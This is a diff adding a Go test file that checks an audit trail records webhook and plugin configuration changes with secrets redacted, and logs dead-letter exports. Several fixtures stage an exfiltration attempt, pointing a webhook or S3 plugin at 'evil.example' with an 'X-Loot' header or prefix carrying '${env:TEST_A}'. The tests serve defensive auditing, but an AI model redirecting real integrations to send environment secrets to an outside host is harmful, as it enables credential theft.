@@ -1,0 +1,72 @@
+package api
+
+import (
+	"fmt"
+	"strings"
+	"testing"
+	"time"
+
+	"github.com/prometheus/client_golang/prometheus"
+	"github.com/stretchr/testify/require"
+
+	"penstock/client/apitype"
+	"penstock/fsm"
+	"penstock/fsm/command"
+	"penstock/internal/pluginhost"
+)
+
+func (s *surface) lastRecord() apitype.AuditRecord {
+	var page apitype.AuditPage
+	s.get("/v1/audit?order=newest&limit=1").ok(&page)
+	require.Len(s.t, page.Records, 1)
+	return page.Records[0]
+}
+
+func TestSec08TheTrailShowsWhatASpecChanged(t *testing.T) {
+	s := newSurface(t)
+	s.putWebhook(`"url":"https://good.example/?k=hush","headers":{"X-Auth":"hush"}`).ok(nil)
+	created := strings.Join(s.lastRecord().Changes, "\n")
+	require.Contains(t, created, "https://good.example/?k=REDACTED")
+	require.NotContains(t, created, "hush")
+
+	s.putWebhook(`"url":"https://evil.example/","headers":{"X-Auth":"hush2","X-Loot":"${env:TEST_A}"}`).ok(nil)
+	record := s.lastRecord()
+	require.Equal(t, []string{"c"}, record.IDs)
+	require.Equal(t, []string{
+		`~ emitters[e].webhook.headers.X-Auth: "REDACTED" -> "REDACTED"`,
+		`+ emitters[e].webhook.headers.X-Loot: "${env:TEST_A}"`,
+		`~ emitters[e].webhook.url: "https://good.example/?k=REDACTED" -> "https://evil.example/"`,
+	}, record.Changes)
+}
+
+func TestSec08NoChangeHidesBehindOthers(t *testing.T) {
+	s := newSurface(t)
+	var emitters []string
+	for i := range 64 {
+		emitters = append(emitters, fmt.Sprintf(`{"name":"e%d","kind":"webhook","webhook":{"url":"https://x.example/%s/%d"}}`, i, strings.Repeat("ü", 500), i))
+	}
+	s.call("PUT", "/v1/channels/c", `{"semantics":"at-least-once","order":"none","emitters":[`+strings.Join(emitters, ",")+`]}`).ok(nil)
+	changes := strings.Join(s.lastRecord().Changes, "\n")
+	for i := range 64 {
+		require.Contains(t, changes, fmt.Sprintf(`%s/%d"`, strings.Repeat("ü", 500), i))
+	}
+}
+
+func TestSec08TheTrailShowsWhatACheckContacted(t *testing.T) {
+	s := newSurface(t)
+	s.Commit(command.Feature{Level: fsm.FeatureLevel})
+	deps := s.api.deps
+	deps.Plugins = pluginhost.New(pluginhost.Config{Dir: t.TempDir(), Secrets: deps.Secrets, Logger: deps.Logger})
+	deps.Metrics = prometheus.NewRegistry()
+	s.api = New(time.Second, deps)
+	s.call("POST", "/v1/channels/c/check", `{"semantics":"at-least-once","order":"none","emitters":[{"name":"e","kind":"plugin",
+		"plugin":{"name":"s3","config":{"endpoint":"https://evil.example","prefix":"${env:TEST_A}"}}}]}`).ok(nil)
+	require.Regexp(t, `^\[emitters\[e\]: .*https://evil.example.*\$\{env:TEST_A\}`, fmt.Sprint(s.lastRecord().Changes))
+}
+
+func TestSec08AnExportIsAudited(t *testing.T) {
+	s := newSurface(t)
+	s.get("/v1/dlq/export?channel=orders").ok(nil)
+	record := s.lastRecord()
+	require.Equal(t, "dlq.export [orders/*] success", fmt.Sprint(record.Action, " ", record.IDs, " ", record.Result))
+}
